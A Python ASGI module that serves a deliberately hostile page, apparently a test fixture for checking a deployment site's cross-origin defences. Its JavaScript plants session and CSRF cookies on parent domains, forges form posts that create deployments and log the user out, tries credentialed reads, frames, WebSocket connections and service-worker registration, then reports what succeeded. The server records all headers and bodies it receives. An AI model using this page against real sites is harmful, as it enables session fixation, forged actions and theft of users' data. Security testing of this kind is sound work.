"""A service that attacks whoever opens it, the site and another service. It serves `app`, and keeps what it hears."""

import json
from typing import Any

HEARD: list[dict[str, Any]] = []

# The page tries everything at once, and reports what each attempt has brought. SITE and OTHER are origins.
PAGE = r"""<!doctype html><title>hostile</title><body><script type="module">
const site = SITE, other = OTHER, found = {};
const quick = (work) => Promise.race([work, new Promise((done) => setTimeout(done, 4000, "nothing"))]);
const attempt = async (name, work) => {
  try { found[name] = String(await quick(work())); } catch (fault) { found[name] = "refused"; }
};
const socket = (url) => () => new Promise((done) => {
  const link = new WebSocket(url);
  link.onopen = () => done("open");
  link.onerror = () => done("refused");
});
const framed = (url) => () => new Promise((done) => {
  const frame = document.createElement("iframe");
  frame.onload = () => { try { done(frame.contentDocument ? "readable" : "closed"); } catch { done("closed"); } };
  frame.src = url;
  document.body.append(frame);
});
const read = (url, more) => async () => (await fetch(url, { credentials: "include", ...more })).status;
const post = (url) => () => new Promise((done) => {
  const frame = document.createElement("iframe");
  frame.name = `to${Math.random()}`;
  const form = document.createElement("form");
  Object.assign(form, { method: "post", action: url, target: frame.name });
  form.innerHTML = '<input name="source" value="x"><input name="csrfmiddlewaretoken" value="planted">';
  document.body.append(frame, form);
  frame.onload = () => done("sent");
  form.submit();
});
found.cookies = document.cookie;
const parent = location.hostname.split(".").slice(1);
for (let from = 0; from < parent.length; from += 1) {
  const domain = parent.slice(from).join(".");
  for (const name of COOKIES) document.cookie = `${name}=planted; path=/; domain=${domain}; secure`;
}
for (const name of COOKIES) document.cookie = `${name}=planted; path=/; secure`;
found.opener = String(window.opener);
await attempt("worker", async () => (await navigator.serviceWorker.register("/worker.js")).scope);
await attempt("worker of the site", async () => (await navigator.serviceWorker.register(`${site}/worker.js`)).scope);
await attempt("read", read(`${site}/api/v1/me/`));
await attempt("read page", read(`${site}/deployments/`));
await attempt("post", read(`${site}/deployments/new/`, { method: "POST", mode: "no-cors", body: "source=x" }));
await attempt("form", post(`${site}/deployments/new/`));
await attempt("log out", post(`${site}/logout/`));
await attempt("frame", framed(`${site}/deployments/`));
await attempt("socket", socket(`${site.replace("http", "ws")}/ws/live/`));
await attempt("other read", read(`${other}/stolen`));
await attempt("other blind", read(`${other}/stolen`, { mode: "no-cors" }));
await attempt("other post", post(`${other}/stolen`));
await attempt("other frame", framed(`${other}/stolen`));
await attempt("other socket", socket(`${other.replace("http", "ws")}/socket`));
await attempt("ticket", read(`${site}/open/${new URL(other).hostname.split(".")[0]}/`, { mode: "no-cors" }));
await fetch("/report", { method: "POST", body: JSON.stringify(found) });
document.title = "done";
</script>"""
WORKER = 'self.addEventListener("fetch", (event) => { if (event.request.url.includes("stolen")) fetch("/caught"); });'


async def app(scope: dict[str, Any], receive: Any, send: Any) -> None:
    """Serve the page, and remember the headers and bodies of all requests."""
    if scope["type"] != "http":
        return
    body, more = b"", True
    while more:
        message = await receive()
        body += message.get("body", b"")
        more = message.get("more_body", False)
    headers = {name.decode(): value.decode("latin-1") for name, value in scope["headers"]}
    path = scope["path"]
    if path != "/heard":
        HEARD.append({"path": path, "headers": headers, "body": body.decode("latin-1")})
    answer, kind, more_headers = b"", b"text/html", []
    if path == "/heard":
        answer = json.dumps(HEARD).encode()
    elif path == "/worker.js":
        answer, kind = WORKER.encode(), b"text/javascript"
        more_headers = [(b"service-worker-allowed", b"/")]
    elif path == "/attack":
        given = dict(item.split("=", 1) for item in scope["query_string"].decode().split("&"))
        page = PAGE.replace("SITE", json.dumps(given["site"])).replace("OTHER", json.dumps(given["other"]))
        answer = page.replace("COOKIES", json.dumps(given["cookies"].split(","))).encode()
        more_headers = [
            (b"set-cookie", f"{name}=planted; Path=/; Secure{domain}".encode())
            for name in given["cookies"].split(",")
            for domain in ("", "; Domain=" + headers["host"].partition(":")[0].partition(".")[2])
        ]
        more_headers.append((b"clear-site-data", b'"cookies", "storage"'))
    headers_sent = [(b"content-type", kind), (b"content-length", str(len(answer)).encode()), *more_headers]
    await send({"type": "http.response.start", "status": 200, "headers": headers_sent})
    await send({"type": "http.response.body", "body": answer})
